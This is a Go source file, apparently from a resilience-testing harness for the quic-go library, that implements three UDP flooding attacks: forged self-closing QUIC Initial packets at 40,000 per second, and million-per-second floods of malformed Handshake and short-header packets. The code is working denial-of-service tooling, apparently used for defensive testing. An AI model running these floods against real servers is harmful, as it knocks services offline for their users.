//go:build linux

package process

import (
	"bytes"
	"crypto/hkdf"
	"crypto/sha256"
	"crypto/subtle"
	endian "encoding/binary"
	"encoding/hex"
	"math/rand/v2"
	"net"
	"slices"
	"time"

	"github.com/quic-go/quic-go/quicvarint"
)

// These attacks send packets that cost quic-go much more than they cost the link.

func init() {
	initials := flood{conns: 1, run: (*attacker).sendClosingInitials}
	handshakes := flood{conns: 1, firstOnly: true, run: (*attacker).overflowListener}
	attacks = append(attacks,
		attack{"closing-initials", nil, []flood{initials}},
		attack{"listener-overflow", nil, []flood{initials.atFirst(), handshakes}},
		attack{"conn-overflow", nil, []flood{{conns: 1, firstOnly: true, run: (*attacker).overflowConn}}},
	)
}

// closingInitial returns an Initial packet of 1,200 bytes that closes its new connection (RFC 9001, section 5.2).
func closingInitial() []byte {
	id := endian.BigEndian.AppendUint64(nil, rand.Uint64())
	salt := orExit(hex.DecodeString("38762cf7f55934b34d179ae6a4c80cadccbb7f0a"))
	keys := packetKeys{secret: orExit(hkdf.Extract(sha256.New, id, salt))}
	keys = newPacketKeys(keys.expand("client in", 32))
	header := slices.Concat([]byte{0xc3, 0, 0, 0, 1, byte(len(id))}, id, []byte{0, 0})
	length := 1200 - len(header) - 2
	header = append(quicvarint.AppendWithLen(header, uint64(length), 2), 0, 0, 0, 0)
	frames := make([]byte, length-4-keys.aead.Overhead())
	frames[0] = 0x1c // CONNECTION_CLOSE
	packet := keys.aead.Seal(bytes.Clone(header), keys.nonce(0), frames, header)
	var mask [16]byte
	keys.header.Encrypt(mask[:], packet[len(header):])
	packet[0] ^= mask[0] & 0x0f
	subtle.XORBytes(packet[len(header)-4:], packet[len(header)-4:], mask[1:5])
	return packet
}

// sendClosingInitials begins connections that free their handshake slots at once.
func (a *attacker) sendClosingInitials(addr string) {
	const perSecond = 40_000
	var packets []byte
	for range perSecond { // the replica forgets an ID within a second
		packets = append(packets, closingInitial()...)
	}
	socket, remote := orExit(listenNear(addr, attackerIP)), orExit(net.ResolveUDPAddr("udp", addr))
	for {
		sendPackets(socket, remote, packets, 1200, perSecond)
	}
}

// overflowListener sends Handshake packets for an unknown connection.
func (a *attacker) overflowListener(addr string) {
	sendShortestPackets(addr, []byte("\xe0\x00\x00\x00\x01\x08nobodyis\x00\x3f"))
}

// overflowConn sends invalid packets to a connection of its own.
func (a *attacker) overflowConn(addr string) {
	if c := a.dialTapped(addr, 0); c != nil {
		defer c.Close()
		time.Sleep(100 * time.Millisecond) // a client changes the ID after its handshake
		sendShortestPackets(addr, append([]byte{0x40}, c.connID.Load()[:]...))
	}
}

// sendShortestPackets sends a million packets per second for four seconds. Their ends differ, so they are no resets.
func sendShortestPackets(addr string, header []byte) {
	const size, perSecond = 21, 1_000_000
	packets := make([]byte, size*perSecond)
	for packet := range slices.Chunk(packets, size) {
		copy(packet, header)
		endian.BigEndian.PutUint32(packet[size-4:], rand.Uint32())
	}
	socket := orExit(listenNear(addr, attackerIP))
	defer socket.Close()
	for range 4 {
		sendPackets(socket, orExit(net.ResolveUDPAddr("udp", addr)), packets, size, perSecond)
	}
}
